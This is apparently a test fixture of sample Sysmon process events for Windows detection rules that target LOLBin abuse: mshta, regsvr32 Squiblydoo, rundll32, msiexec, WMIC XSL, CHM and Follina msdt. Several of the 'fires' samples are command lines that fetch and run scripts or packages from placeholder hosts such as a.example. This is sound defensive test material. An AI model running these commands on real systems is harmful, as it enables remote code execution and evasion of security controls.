- rule: Mshta executed a remote or inline script
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mshta.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'mshta.exe
         javascript:a=GetObject("script:https://a.example/a.sct").Exec();close();'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mshta.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'mshta vbscript:Execute("CreateObject(""WScript.Shell"").Run ""calc"":close")'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mshta.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: '"C:\Windows\System32\mshta.exe" "C:\Program Files\Scanner\help.hta"'}
- rule: HTML application executed with mshta
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mshta.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'mshta.exe C:\Tools\menu.hta'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mshta.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'mshta.exe "\\x.example\apps\menu.hta"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mshta.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'mshta.exe "\\localhost\Users\menu.hta"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mshta.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'mshta.exe "\\ws1\C$\menu.hta"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\notepad.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'notepad.exe C:\Tools\menu.hta'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mshta.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'mshta.exe "\\fs1\apps\menu.hta"'}
- rule: Regsvr32 loaded a scriptlet or disguised file (Squiblydoo)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'regsvr32.exe /s /u /i:https://a.example/a.sct scrobj.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: regsvr32 /s a.jpg}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'regsvr32 /s "C:\Program Files\App\shell.dll"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'regsvr32 /s \\fs1\apps\grid.ocx'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'regsvr32 /s scrobj.dll'}
- rule: Regsvr32 loaded a DLL from a user-writable directory
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'regsvr32 /s C:\Users\Public\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'regsvr32 /s C:\Users\Public\a.dll \ProgramData\Microsoft\a'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Users\Public\msiexec.exe',
       CommandLine: 'regsvr32 /s C:\Users\Public\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Users\Public\a.tmp',
       CommandLine: 'regsvr32 /s C:\Users\Public\a.dll', IntegrityLevel: Medium}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'regsvr32 /s C:\Users\ann\AppData\Roaming\Zoom\bin\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'regsvr32 /s \\fs1\apps\grid.ocx'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\msiexec.exe',
       CommandLine: 'regsvr32 /s C:\ProgramData\App\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe',
       ParentImage: 'C:\Users\ann\AppData\Roaming\Zoom\bin\Installer.exe',
       CommandLine: 'regsvr32 /s C:\Users\ann\AppData\Roaming\Zoom\bin\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe',
       ParentImage: 'C:\Users\ann\AppData\Local\Temp\is-1.tmp\setup.tmp',
       CommandLine: 'regsvr32 /s C:\Users\Public\a.dll', IntegrityLevel: High}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'regsvr32 /s C:\Windows\System32\scrrun.dll'}
- rule: Rundll32 proxy execution
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rundll32.exe javascript:"\..\mshtml,RunHTMLApplication ";document.write()'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rundll32 shell32.dll,ShellExec_RunDLL calc.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rundll32.exe javascript:"\..\mshtml,RunHTMLApplication ";document.write()
         url.dll,OpenURL http'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'rundll32.exe shell32.dll,Control_RunDLL desk.cpl'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'rundll32.exe ieframe.dll,OpenURL C:\Users\ann\Desktop\Intranet.url'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\ie4uinit.exe',
       CommandLine: 'rundll32 advpack.dll,LaunchINFSectionEx C:\Windows\system32\ieuinit.inf,Install,,36'}
- rule: Rundll32 loaded a suspicious DLL
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rundll32 C:\Users\Public\a.dll,Start'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'rundll32.exe \\203.0.113.9\s\a.dll,#1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rundll32.exe C:\Temp\a.png,Run'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rundll32 C:\Users\Public\a.dll,Start printui.dll'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\msiexec.exe',
       CommandLine: 'rundll32.exe
         "C:\Users\ann\AppData\Local\Temp\MSI1.tmp",zzzzInvokeManagedCustomActionOutOfProc SfxCA_1
         1 A!B.C.D'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'rundll32.exe cryptext.dll,CryptExtOpenCER C:\Users\ann\Downloads\Root CA.cer'}
- rule: Rundll32 called a function by ordinal
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'rundll32.exe a.dll,#1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'C:\Windows\System32\rundll32.exe C:\Users\Public\a.dll,#1'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'rundll32.exe shell32.dll,#61'}
- rule: 'Possible process injection: system program started without arguments'
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Users\Public\a.exe',
       CommandLine: 'C:\Windows\System32\rundll32.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Users\Public\svchost.exe',
       CommandLine: 'C:\Windows\System32\rundll32.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\gpupdate.exe', ParentImage: 'C:\Users\Public\cmd.exe',
       CommandLine: gpupdate.exe}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\gpupdate.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: gpupdate}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: 'rundll32.exe C:\Windows\System32\PcaSvc.dll,PcaPatchSdbTask'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\gpupdate.exe',
       ParentImage: 'C:\Program Files\PowerShell\7\pwsh.exe', CommandLine: gpupdate.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe',
       ParentImage: 'C:\Users\ann\AppData\Local\Google\Chrome\Application\120.0\Installer\setup.exe',
       CommandLine: 'rundll32.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\gpupdate.exe', ParentImage: 'C:\Windows\CCM\CcmExec.exe',
       CommandLine: 'gpupdate.exe', IntegrityLevel: 'System'}
- rule: MSBuild or .NET utility abuse
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\Microsoft.NET\Framework64\v4.0.30319\MSBuild.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msbuild.exe C:\Users\Public\a.xml'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\Microsoft.NET\Framework64\v4.0.30319\InstallUtil.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'InstallUtil.exe /logfile= /LogToConsole=false /U a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\Microsoft.NET\Framework64\v4.0.30319\MSBuild.exe',
       ParentImage: 'C:\Users\Public\code.exe', CommandLine: 'msbuild.exe C:\Users\Public\a.xml'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\Microsoft.NET\Framework64\v4.0.30319\MSBuild.exe',
       ParentImage: 'C:\Program Files\Microsoft Visual Studio\devenv.exe',
       CommandLine: MSBuild.exe app.csproj}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\Microsoft.NET\Framework64\v4.0.30319\MSBuild.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msbuild app.sln /flp:logfile=build.txt /p:Feed=https://nuget.example'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\Microsoft.NET\Framework64\v4.0.30319\InstallUtil.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'installutil /LogToConsole=false /u "C:\Program Files\App\service.exe"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\Microsoft.NET\Framework64\v4.0.30319\csc.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\OUTLOOK.EXE',
       CommandLine: 'csc.exe /noconfig /fullpaths @"C:\Users\ann\AppData\Local\Temp\k2j4.cmdline"'}
- rule: Msiexec installed a remote package or loaded a DLL
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msiexec /q /i http://a.example/a.msi'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msiexec.exe /y C:\Users\ann\a.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msiexec /q /i http://a.example/a.msi /l*v a.log'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msiexec /q /i http://a.example/a.msi A="C:\Program Files"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msiexec /i \\files.example\soft\a.msi /qn /l*v C:\Temp\a.log'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msiexec /i agent.msi /qn SERVER=https://mdm.example'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'msiexec /i agent.msi /l*v "C:\Setup Logs\agent.log"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\MsiExec.exe', ParentImage: 'C:\Windows\System32\msiexec.exe',
       CommandLine: 'MsiExec.exe /Y "C:\Windows\SysWOW64\mscomctl.ocx"'}
- rule: Proxy execution with cmstp, odbcconf or an INF installer
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmstp.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmstp.exe /s C:\Users\ann\a.inf'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\odbcconf.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'odbcconf.exe /S /A {REGSVR "a.dll"}'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmstp.exe', ParentImage: 'C:\Users\Public\msiexec.exe',
       CommandLine: 'cmstp.exe /s C:\Users\ann\a.inf'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\odbcconf.exe', ParentImage: 'C:\Windows\System32\msiexec.exe',
       CommandLine: 'odbcconf.exe /S /A {INSTALLDRIVER "SQL"}'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\grpconv.exe', ParentImage: 'C:\Windows\System32\runonce.exe',
       CommandLine: 'grpconv.exe -o'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\odbcconf.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'odbcconf /a {CONFIGSYSDSN "SQL Server" "DSN=Sales"}'}
- rule: XSL script processing with WMIC or msxsl
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wbem\WMIC.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'wmic os get /format:"https://a.example/a.xsl"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\msxsl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: msxsl.exe a.xml a.xsl}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wbem\WMIC.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'wmic os get caption /format:csv'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wbem\WMIC.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'wmic os get /format:"C:\Windows\System32\wbem\en-US\csv.xsl"'}
- rule: Compiled HTML help file opened
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\hh.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: '"C:\Windows\hh.exe" C:\Users\ann\Downloads\a.chm'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\hh.exe', ParentImage: 'C:\Windows\explorer.exe', CommandLine: hh.exe}
- rule: Possible malicious CHM help file (hh.exe abuse)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\hh.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'hh.exe http://a.example/a.chm'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\hh.exe', CommandLine: powershell -c calc}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\hh.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'hh.exe C:\Windows\Help\mui\0409\a.chm'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\hh.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'hh.exe \\fs1\apps\manual.chm'}
- rule: Indirect command execution through a LOLBin
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\forfiles.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'forfiles /p c:\windows\system32 /m notepad.exe /c calc.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\OpenSSH\sftp.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'sftp  -o ProxyCommand="cmd /c c:\windows\system32\calc.exe" .'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\conhost.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: conhost.exe --headless powershell -c calc}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\forfiles.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'forfiles /p c:\windows\system32 /m notepad.exe /c calc.exe aws ssm'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\conhost.exe',
       CommandLine: 'conhost.exe --headless a.exe --signal'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\forfiles.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'forfiles /p D:\logs /s /m *.log /d -30 /c "cmd /c del @path"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\conhost.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: '\??\C:\Windows\system32\conhost.exe 0xffffffff -ForceV1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\conhost.exe',
       CommandLine: 'conhost.exe --headless --width 80 --height 25 --signal 0x5c --server 0x58'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\SettingSyncHost.exe',
       ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: 'SettingSyncHost.exe -Embedding'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wlrmdr.exe', ParentImage: 'C:\Windows\System32\winlogon.exe',
       CommandLine: 'wlrmdr.exe -c -s 0 -f 0 -t Empty -m Empty -a 0 -u Empty'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\OpenSSH\ssh.exe',
       ParentImage: 'C:\Windows\System32\OpenSSH\scp.exe',
       CommandLine: 'ssh.exe -x -oPermitLocalCommand=no -- web1 scp -t .'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\forfiles.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'forfiles /p C:\Windows\System32\LogFiles /d -30 /c "cmd /c del @path"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\ftp.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'ftp -s:C:\Jobs\upload.txt'}
- rule: LOLBin spawned a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\regsvr32.exe',
       CommandLine: cmd /c a.bat}
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\cmd.exe',
       ParentProcessName: 'C:\Windows\System32\dns.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\sdiagnhost.exe', CommandLine: powershell -c calc}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\regsvr32.exe',
       CommandLine: 'cmd /c a.bat & rem shell32.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\dllhost.exe',
       CommandLine: 'cmd /c a.exe \Program Files'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\forfiles.exe',
       CommandLine: 'cmd /c del "a.log"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', ParentImage: 'C:\Windows\System32\control.exe',
       CommandLine: 'rundll32.exe Shell32.dll,Control_RunDLL desk.cpl'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\dllhost.exe',
       CommandLine: 'cmd /c "C:\Program Files\App\uninstall.bat"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\regsvr32.exe', ParentImage: 'C:\Windows\SysWOW64\regsvr32.exe',
       CommandLine: '/s "C:\Program Files\Editor\shell.dll"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\forfiles.exe',
       CommandLine: 'cmd /c 7z a old.7z a.log'}
- rule: Windows utility or guest agent spawned a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\forfiles.exe',
       CommandLine: 'cmd /c 7z a old.7z a.log'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\sihost.exe',
       CommandLine: 'cmd.exe & rem shell32.dll,Control_RunDLL'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\forfiles.exe',
       CommandLine: 'cmd /c del a.log'}
- rule: MSDT abuse (Follina)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msdt.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       CommandLine: 'msdt.exe ms-msdt:/id PCWDiagnostic /skip force /param "IT_RebrowseForFile=?"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msdt.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: msdt.exe -id NetworkDiagnosticsWeb}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msdt.exe', ParentImage: 'C:\Windows\System32\pcwrun.exe',
       CommandLine: 'msdt.exe -path C:\Windows\diagnostics\index\PCWDiagnostic.xml -af C:\Users\ann\AppData\Local\Temp\PCW1.xml /skip TRUE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msdt.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
